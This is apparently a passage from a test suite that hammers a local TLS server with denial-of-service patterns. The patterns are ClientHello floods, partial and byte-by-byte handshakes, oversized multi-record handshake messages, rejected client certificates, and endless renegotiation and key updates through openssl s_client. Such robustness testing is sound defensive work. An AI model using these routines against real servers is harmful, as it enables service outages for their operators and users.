def a_flood_of_hellos(port, base):
    """Each costs the server a signature, and nobody waits for it."""
    hello, end = first_words(), time.monotonic() + SECONDS
    while time.monotonic() < end:
        socks = [plain(port) for _ in range(50)]
        for sock in socks:
            sock.sendall(hello)
        for sock in socks:
            sock.close()


@tls_attack
def half_a_handshake(port, base):
    """A part of a hello, all of it, a record that is not there, and bytes that come one by one."""
    hello, socks = first_words(), []
    for number in range(1000):
        socks.append(plain(port))
        socks[-1].sendall((hello[:1], hello[:100], hello, b"\x16\x03\x01\x40\x00")[number % 4])
    end = time.monotonic() + SECONDS
    for at in range(1, len(hello)):
        for sock in socks[::4]:
            sock.sendall(hello[at : at + 1])
        if time.monotonic() > end:
            break
    return socks


@tls_attack
def hellos_without_end(port, base):
    """One message of the handshake in many records, as long as the server takes them."""
    record = b"\x16\x03\x01\x40\x00" + b"\x01\x00\xff\xff" + bytes((1 << 14) - 4)
    more = b"\x16\x03\x01\x40\x00" + bytes(1 << 14)
    socks = [plain(port) for _ in range(300)]
    for sock in socks:
        try:
            sock.sendall(record + more * 7)
        except ConnectionError:
            pass
    return socks


@tls_attack
def certificates_that_are_refused(port, base):
    context = ssl.create_default_context(cafile=wire.CERTIFICATES / "ca.pem")
    context.load_cert_chain(wire.CERTIFICATES / "foreign.pem")
    end = time.monotonic() + SECONDS
    while time.monotonic() < end:
        with plain(port) as sock:
            try:
                context.wrap_socket(sock, server_hostname="localhost").recv(1)
            except OSError:
                pass


def insist_on(port, letter, version):
    """OpenSSL's client does something to its session for each of these letters, again and again."""
    files = ["-cert", wire.CERTIFICATES / "alice.pem", "-CAfile", wire.CERTIFICATES / "ca.pem"]
    command = ["openssl", "s_client", "-connect", f"127.0.0.1:{port}", version, *files]
    pipes = {"stdin": subprocess.PIPE, "stdout": subprocess.DEVNULL, "stderr": subprocess.DEVNULL}
    end = time.monotonic() + SECONDS
    clients = [subprocess.Popen(command, **pipes) for _ in range(5)]
    while time.monotonic() < end:
        for at, client in enumerate(clients):
            try:
                client.stdin.write(letter)
                client.stdin.flush()
            except BrokenPipeError:
                client.communicate()
                clients[at] = subprocess.Popen(command, **pipes)
        time.sleep(0.002)
    for client in clients:
        client.kill()
        client.communicate()


@tls_attack
def renegotiations(port, base):
    insist_on(port, b"R\n", "-tls1_2")


@tls_attack
def new_keys_again_and_again(port, base):
    insist_on(port, b"K\n", "-tls1_3")
